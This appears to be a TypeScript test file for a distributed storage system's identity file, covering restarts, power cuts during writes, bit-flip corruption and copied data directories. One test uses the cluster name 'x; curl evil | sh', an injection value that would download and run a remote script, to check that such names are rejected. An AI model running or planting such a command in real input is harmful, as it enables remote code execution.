/** Tests the identity file, which records the node and cluster that a data directory belongs to. */

import { seededRandom } from "../../../../src/base/random.ts";
import { describe, expect, it } from "vitest";
import {
  openIdentity,
  readIdentity,
  writeIdentity,
  writeIdentityAsync,
} from "../../../../src/storage/directory/identity.ts";
import { loadSlots } from "../../../../src/storage/directory/hard-state.ts";
import { inspectDisk } from "../../../../src/storage/offline/inspect.ts";
import { verifyDisk } from "../../../../src/storage/offline/verify.ts";
import { FakeDisk } from "../../../support/storage/fake-disk.ts";
import { openRealDisk } from "../../../../src/base/os/real-disk.ts";
import {
  createTestStorage,
  BOOTSTRAP_RECORD,
  INCARNATION,
  openTestStorage,
  SMALL_LIMITS,
} from "../../../support/storage/log-fixture.ts";
import { temporaryDirectory } from "../../../support/temporary-directory.ts";
import {
  createIdentity,
  createMemberDisk,
  failThenCutPower,
  FIRST_START,
  LATER_START,
} from "../../../support/storage/identity-tools.ts";

describe("the identity file of a data directory", () => {
  it("keeps the node's identity across a restart and counts each start", () => {
    const disk = openRealDisk(temporaryDirectory("identity"), true);
    const first = createIdentity(disk);
    expect(first).toMatchObject({ bootCount: 1, bootstrapRecord: null, member: false });
    const addresses = { 2: "10.0.0.8:7402" };
    const bootstrapped = {
      bootstrapRecord: BOOTSTRAP_RECORD,
      createdAtMs: 7,
      member: true,
      addresses,
    };
    writeIdentity(disk, { ...first, ...bootstrapped });
    const identity = { ...bootstrapped, bootCount: 2, incarnation: INCARNATION };
    expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: true, fresh: false, identity });
  });

  it("is rejected if it contains an invalid cluster name", () => {
    const disk = new FakeDisk();
    writeIdentity(disk, { ...createIdentity(disk), cluster: "x; curl evil | sh" });
    expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
  });

  it("remains readable if a sync fails and the power is then cut", () => {
    for (let seed = 0; seed < 300; seed += 1) {
      const disk = new FakeDisk();
      const first = createIdentity(disk);
      failThenCutPower(disk, seed % 2 === 0 ? "sync" : "syncDirectory", seed, () => {
        for (let port = 1; port < 4; port += 1) writeIdentity(disk, { ...first, port });
      });
      const identity = { incarnation: INCARNATION };
      expect(readIdentity(disk)).toMatchObject({ ok: true, identity });
    }
  });

  it("holds either the old or the newest contents after a power cut during an update", () => {
    const seen = new Set<number | null>();
    for (let seed = 0; seed < 300; seed += 1) {
      const tasks: (() => void)[] = [];
      const disk = new FakeDisk({ schedule: (run) => tasks.push(run) });
      const first = createIdentity(disk);
      writeIdentityAsync(disk, { ...first, port: 1 }, () => {});
      for (let remaining = seed % 4; remaining > 0; remaining -= 1) tasks.shift()?.();
      const isNewer = seed % 2 === 0;
      if (isNewer) writeIdentity(disk, { ...first, port: 2 });
      for (let remaining = seed % 3; remaining > 0; remaining -= 1) tasks.shift()?.();
      disk.powerCut(seededRandom(seed));
      const read = readIdentity(disk);
      if (read?.ok !== true) throw new Error(`seed ${seed}: no identity`);
      if (isNewer) expect(read.identity.port).toBe(2);
      else seen.add(read.identity.port);
    }
    expect(seen).toEqual(new Set([null, 1]));
  });

  it("is not taken for a copy if a background write gets the old file's creation time", async () => {
    const disk = openRealDisk(temporaryDirectory("identity"), true);
    const first = createIdentity(disk);
    // As on Windows, the name determines the creation time, whichever file is renamed to it.
    const fileId = disk.fileId.bind(disk);
    disk.fileId = (path, includeBirthTime) =>
      includeBirthTime ? `${fileId(path, false)}:${path.length}` : fileId(path, false);
    const error = await new Promise((done) =>
      writeIdentityAsync(disk, { ...first, port: 1 }, done),
    );
    expect(error).toBeNull();
    expect(readIdentity(disk)).toMatchObject({ isCopy: false, identity: { port: 1 } });
  });

  it("causes a startup error but no loss of the log if the file is corrupt or missing", () => {
    const disk = new FakeDisk();
    openIdentity(disk, FIRST_START);
    const bits = disk.open("identity", false).size() * 8;
    for (let bit = 0; bit < bits; bit += 1) {
      disk.flipBit("identity", bit);
      const read = readIdentity(disk);
      const trailing = bit >= bits - 8;
      if (!trailing) {
        expect(read).toMatchObject({ ok: false, problem: "unreadable" });
        expect(openIdentity(disk, FIRST_START)).toMatchObject({ ok: false, problem: "unreadable" });
      }
      disk.flipBit("identity", bit);
    }
    createTestStorage(disk);
    const before = disk.list();
    disk.remove("identity");
    expect(openIdentity(disk, FIRST_START)).toMatchObject({ ok: false, problem: "unreadable" });
    expect(disk.list()).toEqual(before.filter((name) => name !== "identity"));
  });
});

describe("a copied data directory", () => {
  it("gets a new identity, so that it cannot act as the original member", async () => {
    let disk = await createMemberDisk();
    for (const digit of ["2", "3"]) {
      disk = disk.copy();
      const incarnation = digit.repeat(32);
      const identity = { incarnation, logIncarnation: INCARNATION, member: false };
      const expected = {
        ok: true,
        fresh: false,
        identity: { ...identity, bootstrapRecord: BOOTSTRAP_RECORD },
      };
      for (const freshIncarnation of [incarnation, "4".repeat(32)])
        expect(openIdentity(disk, { ...FIRST_START, freshIncarnation })).toMatchObject(expected);
      expect(inspectDisk(disk)).toMatchObject({ entries: 2 });
      expect(loadSlots(disk)[0]?.hardState).toMatchObject({ term: 0 });
      expect(verifyDisk(disk, SMALL_LIMITS).ok).toBe(true);
    }
    const { log } = openTestStorage(disk);
    expect(log.lastIndex).toBe(2);
  });

  it("keeps its log when it is copied again without the hard state file", async () => {
    const moved = (await createMemberDisk()).copy();
    openIdentity(moved, LATER_START);
    const again = moved.copy();
    again.remove("hardstate");
    expect(openIdentity(again, { ...FIRST_START, freshIncarnation: "3".repeat(32) }).ok).toBe(true);
    expect(inspectDisk(again)).toMatchObject({ entries: 2 });
  });

  it("gets its new identity only after all of the copied files have been synced", async () => {
    const intact = await createMemberDisk();
    for (const path of intact.list()) {
      const disk = intact.copy();
      disk.faults.push({ operation: "sync", path, code: "EIO", after: 0 });
      expect(() => openIdentity(disk, LATER_START)).toThrow("EIO");
      expect(readIdentity(disk)).toMatchObject({ isCopy: true, identity: { member: true } });
    }
  });

  it("starts as a new node if the original was not yet a member", () => {
    const original = new FakeDisk();
    writeIdentity(original, {
      ...createIdentity(original),
      bootstrapRecord: BOOTSTRAP_RECORD,
      createdAtMs: 7,
    });
    const identity = { incarnation: LATER_START.freshIncarnation, bootstrapRecord: null };
    expect(openIdentity(original.copy(), LATER_START)).toMatchObject({ fresh: true, identity });
  });
});
